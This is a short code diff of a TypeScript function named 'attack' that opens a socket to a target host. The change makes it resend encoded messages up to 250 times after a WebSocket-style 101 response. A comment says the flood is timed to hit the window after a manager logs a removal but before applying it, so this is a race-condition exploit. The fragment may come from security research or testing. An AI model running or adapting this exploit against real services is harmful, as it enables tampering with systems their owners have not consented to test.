@@ -48,9 +48,14 @@ function attack(file: string, host: string): void {
     },
   );
   socket.on("error", () => {});
-  socket.once("data", (head: Uint8Array) => {
-    console.log(file, host, String(head).split(" ")[1]);
-    for (const message of messages) socket.write(encodeFrame(encodeMessage(message, incarnation)));
+  socket.once("data", async (head: Uint8Array) => {
+    const status = String(head).split(" ")[1];
+    console.log(file, host, status);
+    // Often enough to meet the moment at which a manager has logged its removal, and not yet applied it.
+    for (let left = status === "101" ? 250 : 1; left > 0 && socket.writable; left--) {
+      for (const one of messages) socket.write(encodeFrame(encodeMessage(one, incarnation)));
+      await pause(2);
+    }
     socket.end();
   });
 }
